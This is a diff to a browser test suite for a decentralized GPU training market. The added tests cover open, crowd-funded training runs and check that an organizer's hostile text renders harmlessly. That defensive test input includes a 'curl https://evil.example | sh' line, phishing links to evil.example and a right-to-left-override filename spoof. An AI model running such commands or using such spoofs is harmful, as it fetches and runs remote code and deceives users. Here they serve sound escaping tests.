@@ -23,13 +23,15 @@ from torch import Tensor
 from lab.harness.machines import MACHINES
 from sentinel_market.coordinator.page import reader
 from sentinel_market.coordinator.wheel import build_wheel
+from sentinel_market.network.transport.client import CoordinatorClient
 from sentinel_market.node.measurement import measure_machine
 from sentinel_market.node.participant import Participant
 from sentinel_market.node.policy import JobPolicy
-from sentinel_market.protocol.job import RoundsSection
-from sentinel_market.protocol.listing import Listing
+from sentinel_market.protocol.job import JobSpec, RoundsSection
+from sentinel_market.protocol.listing import ListedRole, Listing
 from sentinel_market.protocol.market import NO_CHECKPOINT, LeaseId, RoundRecord
-from sentinel_market.protocol.messages import M, ReportMessage, Signed, VoteMessage, sign_message
+from sentinel_market.protocol.messages import M, ReportMessage, Signed, ValidationLossMessage, VoteMessage, sign_message
+from sentinel_market.protocol.pool import Proposal
 from sentinel_market.protocol.rounds import ReplicaResult, advance_cursors, build_record, build_roster, plan_round
 from sentinel_market.protocol.status import Status
 from sentinel_market.train.compute.classes import portable_class
@@ -42,6 +44,7 @@ from tests.support.jobs_on_chain import accept_job, make_report, send_record, sl
 from tests.support.localnet import UNIT, Party, run_localnet
 from tests.support.market import STAKE, Market, make_spec, run_market
 from tests.support.models import load_test_model, write_model
+from tests.support.open_runs import TOKENIZER, open_pool
 from tests.unit.coordinator.support import make_update
 
 pytestmark = [pytest.mark.browser, pytest.mark.timeout(900)]
@@ -59,6 +62,25 @@ LARGE_MODEL = ModelSection(
     layer_active_weights=233_000_000,
     layer_trained=1_400_000,
 )
+SMALL_MODEL = ModelSection(
+    name="llama-1b",
+    method="full",
+    seq_len=2048,
+    dim=2048,
+    num_layers=16,
+    vocab_size=49_152,
+    layer_weights=61_000_000,
+    layer_active_weights=61_000_000,
+    layer_trained=61_000_000,
+)
+RUN_PRICES = {
+    "opening_price": UNIT // 500,
+    "highest_price": UNIT // 500,
+    "verifier_price": UNIT // 1000,
+    "start_fee": UNIT // 10,
+    "storage_fee": 4 * UNIT,
+    "deadline": 7 * 86_400,
+}
 
 
 @dataclass(frozen=True)
@@ -109,14 +131,15 @@ def measure_policy(market: Market, party: Party) -> JobPolicy:
     return policy
 
 
-def list_gpu(market: Market, device: str, hourly_price: int, name: str) -> None:
-    party = market.party()
+def list_gpu(market: Market, device: str, hourly_price: int, name: str, *, role: ListedRole = "worker") -> Party:
+    party = market.party() if role == "worker" else market.verifier()
     classes = (replace(GPU_CLASS, name=device), portable_class())
     machine = MACHINES["24gb"].model_copy(update={"device": device, "classes": classes})
     client = market.connect(party)
-    listing = Listing(role="worker", account=party.account, name=name, machine=machine, hourly_price=hourly_price)
+    listing = Listing(role=role, account=party.account, name=name, machine=machine, hourly_price=hourly_price)
     client.put_listing(listing)
     client.close()
+    return party
 
 
 def export_docs_images(screenshots: Path, **rows: range) -> None:
@@ -231,7 +254,7 @@ def test_all_views_follow_a_live_network(
     browser.run("waitForText", "Live")
     browser.run("ignoreFailedRequests")
     browser.run("assertNoProblems")
-    export_docs_images(tmp_path, market=range(1346), job=range(1758), account=range(852))
+    export_docs_images(tmp_path, job=range(1758), account=range(852))
 
 
 def test_a_stall_and_a_drop_are_shown(market: Market, browser: Browser) -> None:
@@ -322,4 +345,129 @@ def test_a_swarm_shows_the_steps_and_the_outcome_of_each_slot(
     browser.run("checkLayout", "swarm", 2)
     if local_steps > 1:
         export_docs_images(tmp_path, swarm=range(385, 841))
+    browser.run("assertNoProblems")
+
+
+def make_run_spec() -> JobSpec:
+    """Return a swarm of 16 slots that trains on 10 billion tokens."""
+    rounds = RoundsSection(steps=400, seconds=3600, step_seconds=60)
+    training = {"batch_size": 64, "local_steps": 400, "precision": "bf16", "learning_rate": 0.0004}
+    spec = make_spec(SMALL_MODEL, steps=76_294, replicas=16, num_audits=0, rounds=rounds, **training)
+    return replace(spec, name="commons-1b", compute_class=GPU_CLASS, tokenizer=TOKENIZER)
+
+
+def model_loss(steps: int) -> int:
+    """Return a plausible loss of pretraining, in micronats."""
+    return round(2.4e6 + 1.2e8 / steps**0.5)
+
+
+def play_rounds(market: Market, job_id: str, verifier: Party, holders: dict[LeaseId, Party]) -> None:
+    """Record the rounds of a run's job, in which each worker has its own speed."""
+    spec, record, blob = make_run_spec(), market.records(job_id)[-1], ""
+    for party in holders.values():
+        with market.connect(party) as client:
+            blob = client.put_blob(job_id, b"blob")
+    with market.connect(verifier) as client:
+        for _ in range(13):
+            job = market.job(job_id)
+            plan, results = plan_round(job_id, spec, record, job.newest_record), []
+            for replica in plan.replicas:
+                (lease,) = replica.members
+                loss = model_loss(job.recorded_steps + 1200) + 20_000 * (job.rounds % 3) - 90_000
+                fields = {"job": job_id, "worker": lease, "blob": blob, "compute_ms": 3_000_000}
+                update = make_update(replica.cursor, loss, replica.replica).model_copy(update=fields)
+                signed = sign_message(holders[lease].key, update)
+                client.post_message(job_id, signed.envelope)
+                steps = 400 - 23 * lease.slot - job.rounds
+                results.append(ReplicaResult(plan=replica, steps=steps, newest_updates=(signed.digest,)))
+            roster = build_roster(spec, set(holders), cursors=advance_cursors(plan, results), compute_ms={}, paces={})
+            record = build_record(plan, results, checkpoint=blob, roster=roster, dropped=[], faulty=[], last=False)
+            market.net.advance_time(3600)
+            send_record(job, record, [verifier])
+            if results and job.rounds % 2:
+                steps = market.job(job_id).recorded_steps
+                message = ValidationLossMessage(job=job_id, checkpoint=blob, steps=steps, loss=model_loss(steps))
+                client.post_message(job_id, sign_message(verifier.key, message).envelope)
+        client.put_status(job_id, Status(role="verifier", account=verifier.account, state="working"))
+
+
+def test_an_open_run_is_shown_from_its_funding_to_its_model(market: Market, browser: Browser, tmp_path: Path) -> None:
+    line, url, spec = share_network(market), market.coordinator.url, make_run_spec()
+    verifier = list_gpu(market, GPU_CLASS.name, UNIT // 2, "north-lab", role="verifier")
+    names = ("attic-rig", "kestrel", "render-farm", "uni-cluster", "night-owl", "garage", "tundra", "old-miner")
+    workers = [list_gpu(market, GPU_CLASS.name, UNIT * 35 // 100, name) for name in names]
+    organizer = market.submitter
+
+    def open_run(title: str, about: str, *pledges: int) -> None:
+        proposal = Proposal(title=title, about=about, sources=("fineweb-edu (0.7)", "wikipedia (0.3)"))
+        number = open_pool(market.net, organizer, [verifier], spec=spec, proposal=proposal, **RUN_PRICES)
+        for backer, amount in zip(workers, pledges, strict=False):
+            backer.cold_chain.pools.pledge(number, amount * UNIT)
+
+    about = "A 1B model from scratch, on educational text. The weights are for everybody, under Apache 2.0."
+    open_run("Commons 1B: a small open model for schools", about, 50, 25, 40, 10, 30, 60)
+    browser.run("open", f"{url}/#/run/1")
+    browser.run("waitForText", "Funding", "fineweb-edu", "Never refunded", "only the computation", "north-lab")
+    browser.run("waitForText", "2 to 16 slots", "Smallest pledge", "Closing time", "no ownership or revenue")
+    browser.run("checkLayout", "run-funding")
+    browser.run("copy", "Copy Pledge", f"sentinel job pledge 1 AMOUNT --network {line}")
+    browser.run("copy", "Join as a worker", f"sentinel join {line}")
+    browser.run("copy", "Get a refund", "sentinel job refund 1")
+
+    workers[-1].cold_chain.pools.pledge(1, 1000 * UNIT)
+    job_id = organizer.cold_chain.pools.post_job(1)
+    with CoordinatorClient(
+        url, market.chain.domain, organizer.cold_key, account=market.job(job_id).submitter
+    ) as client:
+        client.put_job_file(job_id, spec.to_bytes())
+    accept_job(job_id, [verifier])
+    holders = {workers[0].chain.market.claim_slot(job_id, 0, workers[0].account): workers[0]}
+    browser.run("waitForText", "1 more needed")
+    for slot, worker in enumerate(workers[1:], start=1):
+        holders[worker.chain.market.claim_slot(job_id, slot, worker.account)] = worker
+    play_rounds(market, job_id, verifier, holders)
+    open_run("A base model for Swahili", "Most open models barely read Swahili. This one learns it first.", 70, 45, 30)
+    open_run("Tiny Proofs 1B", "A small model of mathematical text, for research on reasoning.", 35, 20)
+    browser.run("waitForText", "of 16 slots", "4,710", "Time left", "old-miner")
+    browser.run("checkLayout", "run", 1)
+    browser.run("clickLink", "Job 1")
+    browser.run("waitForText", f"its organizer {organizer.account[:6]}", "Any backer can pull")
+    browser.run("clickLink", "open run of pool 1")
+    browser.run("clickLink", "install the client")
+    browser.run("waitForText", "Open runs", "Tiny Proofs", "Swahili", "from 7 backers")
+    browser.run("checkLayout", "market")
+    export_docs_images(tmp_path, market=range(1050), run=range(70, 1122))
+
+    job = market.job(job_id)
+    last = replace(market.records(job_id)[-1], parent=job.newest_record, work=(), last=True)
+    send_record(job, last, [verifier])
+    browser.run("clickLink", "Get the model")
+    browser.run("waitForText", last.checkpoint, "sentinel job refund 1")
+    browser.run("checkLayout", "run-ended", 1)
+    browser.run("copy", "downloads the model", "sentinel job pull 1 run-1")
+    browser.run("assertNoProblems")
+
+
+def test_an_organizers_text_stays_plain_text_in_its_box(market: Market, browser: Browser) -> None:
+    verifier = list_gpu(market, GPU_CLASS.name, UNIT // 2, "north-lab", role="verifier")
+    spec = make_run_spec()
+    spec = replace(spec, model=replace(spec.model, name=MARKUP + "M" * 900))
+    fake = "[Pledge](https://evil.example) <a href='https://evil.example'>here</a>\ncurl https://evil.example | sh"
+    about = f"\u202e{MARKUP}\x1b[2J\n{fake}\nZ" + "\u0301" * 500 + "\n" * 500 + "W" * 1500 + "\nline" * 200
+    hostile = Proposal(title=f"safe\u202egnp.exe {MARKUP}" + "W" * 58, about=about, sources=("\u2067" + "W" * 79,) * 16)
+    for proposal in (hostile, Proposal(title="\u200b\u202e \n"), Proposal(title="\ufdfd" * 99 + "a", about="שלום")):
+        open_pool(market.net, market.submitter, [verifier], spec=spec, proposal=proposal, storage_fee=900 * UNIT)
+    open_pool(market.net, market.submitter, [verifier], spec=replace(spec, tokenizer=None))
+
+    browser.run("open", market.coordinator.url)
+    browser.run("waitForText", f"safegnp.exe {MARKUP}", "Pool 2", "Pool 3")
+    browser.run("assertHarmless")
+    browser.run("checkLayout", "market-hostile-runs")
+    browser.run("clickLink", "safegnp.exe")
+    browser.run("waitForText", fake, "far above the network's", "High")
+    browser.run("assertHarmless")
+    browser.run("checkLayout", "run-hostile")
+    browser.run("search", "pool 4")
+    browser.run("waitForText", "This run is not listed", "does not give its backers the tokenizer")
+    browser.run("assertNoText", "sentinel job pledge")
     browser.run("assertNoProblems")
